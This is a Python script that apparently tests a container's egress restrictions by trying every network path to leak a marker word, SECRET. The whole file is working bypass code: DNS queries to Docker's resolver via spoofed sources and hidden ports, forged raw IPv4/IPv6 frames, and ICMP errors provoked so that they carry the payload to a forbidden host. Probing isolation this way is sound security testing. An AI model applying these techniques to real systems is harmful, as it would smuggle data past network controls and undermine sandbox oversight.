"""Tries to get the word SECRET out of a container, by every way that its capabilities allow. Prints the number of attempts.

Usage: egress-attack.py TARGET...
"""

import fcntl
import functools
import re
import socket
import struct
import subprocess
import sys

RESOLVER, WEAVE, NAME_SERVER = "127.0.0.11", "169.254.67.83", "192.168.5.53"
HOST, HOST6, FORBIDDEN, FORBIDDEN6 = "192.168.5.1", "2001:db8:5::1", "198.51.100.66", "2001:db8:66::66"
ROUTER_ALERT, MORE_FRAGMENTS = bytes([148, 4, 0, 0]), 0x2000
SO_MARK, SIOCGIFADDR = 36, 0x8915
attempts = 0


def attempt(action, *arguments, **options):
    global attempts
    attempts += 1
    try:
        action(*arguments, **options)
    except OSError:
        pass


def query(*labels):
    return b"\x12\x34\1\0\0\1\0\0\0\0\0\0" + b"".join(bytes([len(label)]) + label for label in labels) + b"\0\0\1\0\1"


def send(target, port, data, kind=socket.SOCK_DGRAM, protocol=0, source="", mark=0, device=""):
    with socket.socket(socket.AF_INET6 if ":" in target else socket.AF_INET, kind, protocol) as sender:
        sender.settimeout(0.02)
        if mark:
            sender.setsockopt(socket.SOL_SOCKET, SO_MARK, mark)
        if device:
            sender.setsockopt(socket.SOL_SOCKET, socket.SO_BINDTODEVICE, device.encode())
        if source:
            sender.bind((source, 0))
        if kind != socket.SOCK_STREAM:
            return sender.sendto(data, socket.getaddrinfo(target, port or None, flags=socket.AI_NUMERICHOST)[0][4])
        sender.connect((target, port))
        sender.sendall(struct.pack("!H", len(data)) + data)


def send_frame(device, source, target, ports, data, mac=b"\xff" * 6, options=b"", flags=0, ttl=64):
    """A frame with any source address, past the container's own rules and routes. By default it is a broadcast."""
    header = struct.pack("!BBHHHBBH", 0x45 + len(options) // 4, 0, 28 + len(options + data), attempts, flags, ttl, 17, 0)
    header += socket.inet_aton(source) + socket.inet_aton(target) + options
    total = sum(struct.unpack(f"!{len(header) // 2}H", header))
    header = header[:10] + struct.pack("!H", -total % 0xFFFF) + header[12:]
    with socket.socket(socket.AF_PACKET, socket.SOCK_DGRAM) as sender:
        sender.sendto(header + struct.pack("!4H", *ports, 8 + len(data), 0) + data, (device, 0x0800, 0, 0, mac))


def send_frame6(device, source, target, mac, protocol, payload, hop_limit=64):
    header = struct.pack("!IHBB", 0x60000000, len(payload), protocol, hop_limit) + source + socket.inet_pton(socket.AF_INET6, target)
    with socket.socket(socket.AF_PACKET, socket.SOCK_DGRAM) as sender:
        sender.sendto(header + payload, (device, 0x86DD, 0, 0, mac))


def provoke_errors(device, mac):
    """Makes the host with this MAC quote the word in ICMP errors, which no allowlist judges."""
    data = b"SECRET" * 4
    # The kernel sends its error about the second, malformed option along the reversed source route.
    route = bytes([131, 7, 8]) + socket.inet_aton(FORBIDDEN) + bytes([7, 2, 0, 0, 0])
    for target in [HOST, FORBIDDEN]:
        for fields in [{"options": route}, {"options": ROUTER_ALERT + route}, {"flags": MORE_FRAGMENTS}, {"ttl": 1}]:
            attempt(lambda: send_frame(device, address_of(device), target, (999, 9), data, mac, **fields))
    datagram = struct.pack("!4H", 999, 9, 8 + len(data), 0) + data
    for source in [bytes.fromhex(row[0]) for row in map(str.split, open("/proc/net/if_inet6")) if row[5] == device]:
        for target in [HOST6, FORBIDDEN6]:
            # An unknown hop-by-hop option that demands an error, a first fragment alone, and an expired hop limit.
            attempt(send_frame6, device, source, target, mac, 0, bytes([17, 0, 0x9E, 4, 0, 0, 0, 0]) + datagram)
            attempt(send_frame6, device, source, target, mac, 44, struct.pack("!BxHI", 17, 1, attempts) + datagram)
            attempt(send_frame6, device, source, target, mac, 17, datagram, hop_limit=1)


@functools.cache
def address_of(device):
    """The address that the host accepts from the device. Weave hides that of Docker's egress interface, but a route shows it."""
    routes = subprocess.check_output("ip -4 route show table local".split(), text=True)
    if hidden := re.search(rf"^local (\S+) dev {device} (?!.*src)", routes, re.MULTILINE):
        return hidden[1]
    with socket.socket() as probe:
        return socket.inet_ntoa(fcntl.ioctl(probe, SIOCGIFADDR, struct.pack("40s", device.encode()))[20:24])


def ports_of(protocol):
    """Docker's resolver listens at a random port, which every process can read."""
    rows = [line.split()[1].split(":") for line in open(f"/proc/net/{protocol}").readlines()[1:]]
    return [int(port, 16) for address, port in rows if address == "0B00007F"]


devices = [name for _, name in socket.if_nameindex()]
# The second name is in the zone org, and only its text ends like the permitted names.
for message in [query(b"secret", b"example", b"net"), query(b"secret.example", b"org")]:
    for kind, protocol in [(socket.SOCK_DGRAM, "udp"), (socket.SOCK_STREAM, "tcp")]:
        for port in [53, *ports_of(protocol)]:
            for options in [{}, {"source": "127.0.67.83"}, {"source": RESOLVER}, {"mark": 0x6783}, {"device": "lo"}]:
                attempt(send, RESOLVER, port, message, kind, **options)
            attempt(send, f"::ffff:{RESOLVER}", port, message, kind)
            attempt(send_frame, "lo", "127.0.0.1", RESOLVER, (999, port), message)
        for server, port in [(WEAVE, 53), (WEAVE, 293), (WEAVE, 295), (NAME_SERVER, 53)]:
            for device in ["", *devices]:
                attempt(send, server, port, message, kind, device=device)
# Rules on the host lead a query for a name without a dot to weave's server, from the address on Docker's bridge.
attempt(send, NAME_SERVER, 53, query(b"secret"))

# The queries above have filled the ARP table with the host's MACs.
for row in map(str.split, open("/proc/net/arp").readlines()[1:]):
    provoke_errors(row[5], bytes.fromhex(row[3].replace(":", "")))

for target in [*sys.argv[1:], *(f"ff02::1%{device}" for device in devices), "224.0.0.1"]:
    attempt(send, target, 9, b"SECRET")
    attempt(send, target, 9, b"SECRET" * 600)
    attempt(send, target, 80, b"SECRET", socket.SOCK_STREAM)
    if ":" in target:
        # An echo request, an error, a listener's report that is not for a group, and a neighbour solicitation for a distant address.
        for kind in [128, 1, *([] if target.startswith(("ff", "fd")) else [143, 135])]:
            attempt(send, target, 0, bytes([kind]) + bytes(7) + b"SECRET" * 9, socket.SOCK_RAW, socket.IPPROTO_ICMPV6)
        continue
    for protocol in [socket.IPPROTO_ICMP, socket.IPPROTO_GRE, *([] if target.startswith("224") else [socket.IPPROTO_IGMP])]:
        attempt(send, target, 0, bytes(8) + b"SECRET" * 9, socket.SOCK_RAW, protocol)
    for device in devices:
        attempt(send_frame, device, "0.0.0.0", target, (68, 67), b"SECRET")
        attempt(lambda: send_frame(device, address_of(device), target, (999, 9), b"SECRET"))
for device in devices:
    attempt(send_frame, device, "0.0.0.0", "255.255.255.255", (68, 67), b"SECRET")
print(attempts)
